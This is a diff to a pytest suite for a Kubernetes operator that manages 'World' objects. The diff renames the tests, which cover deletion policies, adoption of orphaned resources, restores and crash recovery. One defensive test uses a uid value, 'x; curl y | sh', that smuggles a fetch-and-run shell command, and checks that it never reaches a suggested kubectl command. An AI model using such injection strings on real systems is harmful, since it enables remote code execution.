@@ -44,7 +44,7 @@ def orphan(harness: Harness) -> None:
     harness.kube.remove("World", "aurora")
 
 
-def do_as_told(harness: Harness) -> None:
+def adopt_as_suggested(harness: Harness) -> None:
     """Apply the ``kubectl annotate`` command that the Ready condition suggests."""
     command = harness.message("World", "aurora", "Ready").partition(": kubectl ")[2]
     flag, namespace, verb, overwrite, world, wish = shlex.split(command, comments=True)
@@ -53,7 +53,7 @@ def do_as_told(harness: Harness) -> None:
     harness.apply("World", "aurora", {"annotations": {key: uid}}, validators={"replicas": 4})
 
 
-async def test_a_deleted_world_leaves_all_that_is_needed_to_go_on_and_nothing_else() -> None:
+async def test_deleted_world_leaves_only_its_keys_genesis_membership_and_volumes() -> None:
     harness = await running(4)
     before = data(harness)
     await delete(harness)
@@ -63,7 +63,7 @@ async def test_a_deleted_world_leaves_all_that_is_needed_to_go_on_and_nothing_el
     assert data(harness) == before
 
 
-async def test_somebody_elses_object_in_the_place_of_the_genesis_is_named_and_nothing_written_again_and_again() -> None:
+async def test_foreign_genesis_config_map_is_reported_and_not_overwritten() -> None:
     harness = Harness()
     metadata = {"name": "aurora-genesis", "namespace": "default"}
     harness.kube.put({"apiVersion": "v1", "kind": "ConfigMap", "metadata": metadata, "data": {"notes": "mine"}})
@@ -73,7 +73,7 @@ async def test_somebody_elses_object_in_the_place_of_the_genesis_is_named_and_no
     assert harness.kube.read("ConfigMap", "aurora-genesis")["data"] == {"notes": "mine"}
 
 
-async def test_a_uid_that_is_none_comes_into_no_command() -> None:
+async def test_malformed_uid_is_not_inserted_into_a_suggested_command() -> None:
     """Anyone who can write ConfigMaps controls this uid."""
     harness = Harness()
     config = genesis_config_map(Metadata(name="aurora", namespace="default", uid="x; curl y | sh"), b"")
@@ -85,7 +85,7 @@ async def test_a_uid_that_is_none_comes_into_no_command() -> None:
 
 
 @pytest.mark.slow
-async def test_the_next_world_of_the_name_waits_says_how_to_go_on_and_does() -> None:
+async def test_recreated_world_waits_and_then_adopts_with_the_suggested_command() -> None:
     harness = await running(4)
     harness.nodes.commit(7)
     await harness.settle()
@@ -99,7 +99,7 @@ async def test_the_next_world_of_the_name_waits_says_how_to_go_on_and_does() -> 
     assert len(harness.events("FormerWorld")) == 1
     assert kinds(harness) == {*KEPT, "World"}, "nothing is made beside it"
     assert harness.outcome.requeue_seconds is not None
-    do_as_told(harness)
+    adopt_as_suggested(harness)
     await harness.settle()
     assert harness.condition("World", "aurora", "Ready") == ("True", "AsExpected")
     assert harness.world["head"]["height"] >= head
@@ -111,14 +111,14 @@ async def test_the_next_world_of_the_name_waits_says_how_to_go_on_and_does() -> 
 
 
 @pytest.mark.slow
-async def test_keys_are_counted_on_from_where_they_were() -> None:
+async def test_key_generations_continue_after_adoption() -> None:
     harness = await running(4)
     harness.kube.merge("MembershipKey", "aurora-1", {"spec": {"generation": 2}})
     await harness.settle()
     await delete(harness)
     harness.apply("World", "aurora", validators={"replicas": 4})
     await harness.settle()
-    do_as_told(harness)
+    adopt_as_suggested(harness)
     await harness.settle()
     assert harness.kube.read("MembershipKey", "aurora-1")["spec"]["generation"] == 2
     harness.kube.merge("MembershipKey", "aurora-1", {"spec": {"generation": 3}})
@@ -127,7 +127,7 @@ async def test_keys_are_counted_on_from_where_they_were() -> None:
 
 
 @pytest.mark.slow
-async def test_a_world_restored_from_a_backup_without_owners_and_uids_goes_on() -> None:
+async def test_objects_restored_from_a_cluster_backup_without_owners_or_uids_are_adopted() -> None:
     harness = await running(4)
     before = data(harness)
     saved = [obj for (kind, _, _), obj in harness.kube.objects.items() if kind in (*KEPT, "Validator", "MembershipKey")]
@@ -142,7 +142,7 @@ async def test_a_world_restored_from_a_backup_without_owners_and_uids_goes_on() 
     await harness.settle()
     assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")
     assert harness.condition("Validator", "aurora-0", "Ready") == ("False", "FormerWorld")
-    do_as_told(harness)
+    adopt_as_suggested(harness)
     await harness.settle()
     assert harness.condition("World", "aurora", "Ready")[0] == "True"
     assert data(harness) == before
@@ -150,14 +150,14 @@ async def test_a_world_restored_from_a_backup_without_owners_and_uids_goes_on() 
     assert owners(harness, "Validator", "aurora-0") == owners(harness, "Pod", "aurora-0") == [uid]
 
 
-async def test_an_orphaned_world_runs_on_is_taken_up_without_a_restart_and_goes_with_its_world_again() -> None:
+async def test_orphaned_pods_are_adopted_without_a_restart_and_deleted_with_the_new_world() -> None:
     harness = await running(4)
     orphan(harness)
     await harness.once()
     harness.apply("World", "aurora", validators={"replicas": 4})
     await harness.settle()
     assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")
-    do_as_told(harness)
+    adopt_as_suggested(harness)
     await harness.settle()
     assert harness.condition("World", "aurora", "Ready")[0] == "True"
     assert [harness.nodes.restarts.count(f"aurora-{n}") for n in range(4)] == [1, 1, 1, 1]
@@ -167,13 +167,13 @@ async def test_an_orphaned_world_runs_on_is_taken_up_without_a_restart_and_goes_
 
 @pytest.mark.slow
 @pytest.mark.parametrize("first", few_of((1, 4, 7), 1, 1))
-async def test_an_operator_that_dies_at_any_write_of_an_adoption_finishes_it(first: int) -> None:
+async def test_adoption_completes_after_a_crash_at_any_write(first: int) -> None:
     harness = await running(1)
     before = data(harness)
     orphan(harness)
     harness.apply("World", "aurora", validators={"replicas": 1})
     await harness.settle()
-    do_as_told(harness)
+    adopt_as_suggested(harness)
     harness.apply("World", "aurora", validators={"replicas": 1})
     for number in range(first, 30, 9):
         twin = harness.copy()
@@ -184,7 +184,7 @@ async def test_an_operator_that_dies_at_any_write_of_an_adoption_finishes_it(fir
 
 
 @pytest.mark.parametrize("spec", [{}, {"paused": True}, {"validators": {"replicas": 0}}, {"hibernated": True}])
-async def test_the_first_pass_of_this_operator_protects_a_world_that_an_older_one_made(spec: dict[str, Any]) -> None:
+async def test_first_reconcile_protects_the_data_of_a_world_created_by_an_older_operator(spec: dict[str, Any]) -> None:
     harness = await running(4)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
     owner = harness.kube.read("Service", "aurora-peers")["metadata"]["ownerReferences"]
@@ -206,7 +206,7 @@ async def test_the_first_pass_of_this_operator_protects_a_world_that_an_older_on
 
 
 @pytest.mark.slow
-async def test_with_deletion_policy_delete_nothing_is_left_and_the_name_is_free() -> None:
+async def test_deletion_policy_delete_removes_everything_and_frees_the_name() -> None:
     harness = await running(4)
     genesis = data(harness)["genesis"]
     harness.apply("World", "aurora", deletionPolicy="Delete")
@@ -221,7 +221,7 @@ async def test_with_deletion_policy_delete_nothing_is_left_and_the_name_is_free(
     assert data(fresh)["genesis"] != genesis
 
 
-async def test_a_world_that_is_deleted_right_after_it_was_told_to_leave_nothing_leaves_nothing() -> None:
+async def test_deletion_policy_delete_applies_even_if_set_just_before_the_deletion() -> None:
     harness = await running(1)
     harness.apply("World", "aurora", deletionPolicy="Delete")
     world = harness.kube.read("World", "aurora")
@@ -232,7 +232,7 @@ async def test_a_world_that_is_deleted_right_after_it_was_told_to_leave_nothing_
     assert kinds(harness) == set()
 
 
-async def test_what_a_person_orphans_stays_whatever_the_policy_says() -> None:
+async def test_orphaned_objects_are_kept_despite_deletion_policy_delete() -> None:
     harness = await running(4)
     harness.apply("World", "aurora", deletionPolicy="Delete")
     await harness.settle()
@@ -247,7 +247,7 @@ async def test_what_a_person_orphans_stays_whatever_the_policy_says() -> None:
     assert len(harness.kube.names("PersistentVolumeClaim")) == 4
 
 
-async def test_a_world_that_never_began_leaves_nothing_that_would_be_in_the_way() -> None:
+async def test_deleting_a_world_without_a_genesis_leaves_nothing_behind() -> None:
     harness = Harness()
     artifact = {"configMapKeyRef": {"name": "absent", "key": "counter.wasm"}}
     missing = [{"moduleId": "counter", "version": "1.0.0", "artifact": artifact}]
@@ -259,7 +259,7 @@ async def test_a_world_that_never_began_leaves_nothing_that_would_be_in_the_way(
 
 
 @pytest.mark.slow
-async def test_a_wish_for_what_is_not_restored_yet_waits_for_it() -> None:
+async def test_adoption_waits_until_the_genesis_keys_and_volumes_are_restored() -> None:
     harness = await running(4)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
     await delete(harness)
@@ -290,7 +290,7 @@ async def test_a_wish_for_what_is_not_restored_yet_waits_for_it() -> None:
     assert harness.condition("World", "aurora", "Ready")[0] == "True"
 
 
-async def test_a_restore_that_is_under_way_is_waited_for() -> None:
+async def test_adoption_waits_for_a_cluster_restore_in_progress() -> None:
     harness = await running(1)
     before = data(harness)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
@@ -308,7 +308,7 @@ async def test_a_restore_that_is_under_way_is_waited_for() -> None:
 
 @pytest.mark.slow
 @pytest.mark.parametrize("lost", few_of([2, 1, 4]))
-async def test_keys_that_only_a_quorum_of_the_lost_ones_could_replace_are_waited_for(lost: int) -> None:
+async def test_adoption_waits_for_missing_keys_if_the_others_have_no_quorum(lost: int) -> None:
     harness = await running(4)
     before = data(harness)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
@@ -325,7 +325,7 @@ async def test_keys_that_only_a_quorum_of_the_lost_ones_could_replace_are_waited
     assert harness.condition("World", "aurora", "Ready")[0] == "True"
 
 
-async def test_a_world_of_another_id_does_not_take_up_what_could_not_run_under_it() -> None:
+async def test_adoption_is_refused_if_the_world_id_differs() -> None:
     harness = await running(1, worldId="first")
     orphan(harness)
     harness.apply("World", "aurora", validators={"replicas": 1}, worldId="second")
@@ -338,13 +338,13 @@ async def test_a_world_of_another_id_does_not_take_up_what_could_not_run_under_i
 
 
 @pytest.mark.slow
-async def test_fewer_replicas_than_before_take_no_key_from_validators_that_are_still_members() -> None:
+async def test_adoption_with_fewer_replicas_keeps_the_keys_of_all_members() -> None:
     harness = await running(4)
     before = data(harness)
     await delete(harness)
     harness.apply("World", "aurora", validators={"replicas": 1})
     await harness.settle()
-    do_as_told(harness)
+    adopt_as_suggested(harness)
     harness.apply("World", "aurora", validators={"replicas": 1})
     await harness.settle()
     assert data(harness) == before
